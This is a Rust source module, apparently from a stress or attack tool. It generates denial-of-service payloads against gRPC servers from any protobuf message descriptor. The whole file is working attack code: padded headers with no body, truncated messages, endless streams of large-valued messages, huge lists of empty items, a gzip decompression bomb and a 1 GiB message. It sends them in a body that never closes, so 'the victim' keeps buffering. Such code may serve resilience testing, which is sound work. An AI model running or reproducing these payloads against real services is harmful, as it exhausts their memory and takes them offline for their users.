//! [`Attack`]: what the adversary sends in a call, made from the descriptor of any message.

use std::convert::Infallible;
use std::io::Write as _;
use std::sync::Arc;
use std::sync::atomic::{AtomicUsize, Ordering};
use std::time::Duration;

use axum::http::HeaderMap;
use bytes::Bytes;
use flate2::Compression;
use flate2::write::GzEncoder;
use futures_util::stream::{self, StreamExt as _};
use http_body::Frame;
use http_body_util::StreamBody;
use prost::encoding::{WireType, encode_key, encode_varint};
use prost_reflect::{FieldDescriptor, Kind, MessageDescriptor};
use tonic::body::Body;

/// The size of the parts in which a body is sent.
const PART: usize = 64 << 10;

/// How deep messages are nested at most. Transactions are recursive.
const MAX_DEPTH: usize = 3;

#[derive(Clone, Copy, Debug, PartialEq, Eq)]
pub(super) enum Attack {
    /// Large headers, and no message.
    Silent,
    /// A message that lacks its last byte.
    Unfinished,
    /// Messages with large values, without end.
    Endless,
    /// A list of empty items.
    Empty,
    /// A list of empty items, compressed.
    Compressed,
    /// A message of 1 GiB.
    Oversized,
}

/// The body of a call, in parts that all calls share.
#[derive(Clone)]
pub(super) struct Payload {
    attack: Attack,
    parts: Arc<[Bytes]>,
}

impl Attack {
    pub(super) const ALL: [Self; 6] =
        [Self::Silent, Self::Unfinished, Self::Endless, Self::Empty, Self::Compressed, Self::Oversized];

    /// The attack with messages of this type that have about `size` bytes.
    pub(super) fn payload(self, message: &MessageDescriptor, size: usize) -> Payload {
        let empty = |size| empty_items(message, size, MAX_DEPTH).unwrap_or_default();
        let parts = match self {
            Self::Silent => Vec::new(),
            Self::Unfinished => [vec![prefix(false, size + 1)], repeated(&[0], size)].concat(),
            Self::Oversized => [vec![prefix(false, 1 << 30)], repeated(&[0], 1 << 30)].concat(),
            Self::Endless => {
                let one = framed(false, large_values(message, MAX_DEPTH)).concat();
                vec![one.repeat(PART.div_ceil(one.len())).into()]
            }
            Self::Empty => framed(false, empty(size)),
            Self::Compressed => {
                let mut encoder = GzEncoder::new(Vec::new(), Compression::fast());
                encoder.write_all(&empty(size.min(2 << 20)).concat()).unwrap();
                framed(true, vec![encoder.finish().unwrap().into()])
            }
        };
        Payload { attack: self, parts: parts.into() }
    }

    /// How long the attack lasts at most. Small messages would take minutes to add up to a large volume.
    pub(super) fn max_time(self) -> Duration {
        Duration::from_millis(match self {
            Self::Unfinished | Self::Empty => 5000,
            Self::Silent | Self::Endless => 2000,
            Self::Compressed | Self::Oversized => 400,
        })
    }

    pub(super) fn headers(self) -> HeaderMap {
        let mut headers = HeaderMap::new();
        headers.insert("content-type", "application/grpc".parse().unwrap());
        match self {
            Self::Silent => headers.insert("padding", "x".repeat(3000).parse().unwrap()),
            Self::Compressed => headers.insert("grpc-encoding", "gzip".parse().unwrap()),
            _ => None,
        };
        headers
    }
}

impl Payload {
    /// A body that never ends, so that the victim keeps what it has read. It adds the bytes that leave to `sent`.
    pub(super) fn body(self, sent: Arc<AtomicUsize>) -> Body {
        let count = if self.attack == Attack::Endless { usize::MAX } else { self.parts.len() };
        let frames = stream::iter(0..count).map(move |number| {
            let part = self.parts[number % self.parts.len()].clone();
            sent.fetch_add(part.len(), Ordering::Relaxed);
            Ok::<_, Infallible>(Frame::data(part))
        });
        Body::new(StreamBody::new(frames.chain(stream::pending())))
    }
}

fn prefix(is_compressed: bool, length: usize) -> Bytes {
    [&[u8::from(is_compressed)][..], &(length as u32).to_be_bytes()].concat().into()
}

pub(super) fn framed(is_compressed: bool, mut message: Vec<Bytes>) -> Vec<Bytes> {
    message.insert(0, prefix(is_compressed, message.iter().map(Bytes::len).sum()));
    message
}

/// As many copies of `item` as fit into `size` bytes.
fn repeated(item: &[u8], size: usize) -> Vec<Bytes> {
    let part = Bytes::from(item.repeat(PART / item.len()));
    let mut parts = vec![part.clone(); size / part.len()];
    parts.push(item.repeat(size % part.len() / item.len()).into());
    parts
}

fn in_field(field: &FieldDescriptor, mut content: Vec<Bytes>) -> Vec<Bytes> {
    let mut head = Vec::new();
    encode_key(field.number(), WireType::LengthDelimited, &mut head);
    encode_varint(content.iter().map(Bytes::len).sum::<usize>() as u64, &mut head);
    content.insert(0, head.into());
    content
}

/// A message whose first list is full of empty items; `None` if it has no list.
fn empty_items(message: &MessageDescriptor, size: usize, depth: usize) -> Option<Vec<Bytes>> {
    message.fields().find_map(|field| match field.kind() {
        _ if field.is_packed() => Some(in_field(&field, repeated(&[0], size))),
        _ if field.is_list() => Some(repeated(&in_field(&field, Vec::new()).concat(), size)),
        Kind::Message(inner) => Some(in_field(&field, empty_items(&inner, size, depth.checked_sub(1)?)?)),
        _ => None,
    })
}

/// A message whose byte strings are large. Later fields have greater values, so that ranges are valid.
fn large_values(message: &MessageDescriptor, depth: usize) -> Vec<Bytes> {
    let fill = |field: FieldDescriptor| match field.kind() {
        Kind::Bytes => in_field(&field, repeated(&[field.number() as u8], PART)),
        Kind::Message(inner) if depth > 0 => in_field(&field, large_values(&inner, depth - 1)),
        _ => Vec::new(),
    };
    let is_first_choice = |field: &FieldDescriptor| {
        field.containing_oneof().is_none_or(|choices| choices.fields().next().as_ref() == Some(field))
    };
    message.fields().filter(is_first_choice).flat_map(fill).collect()
}
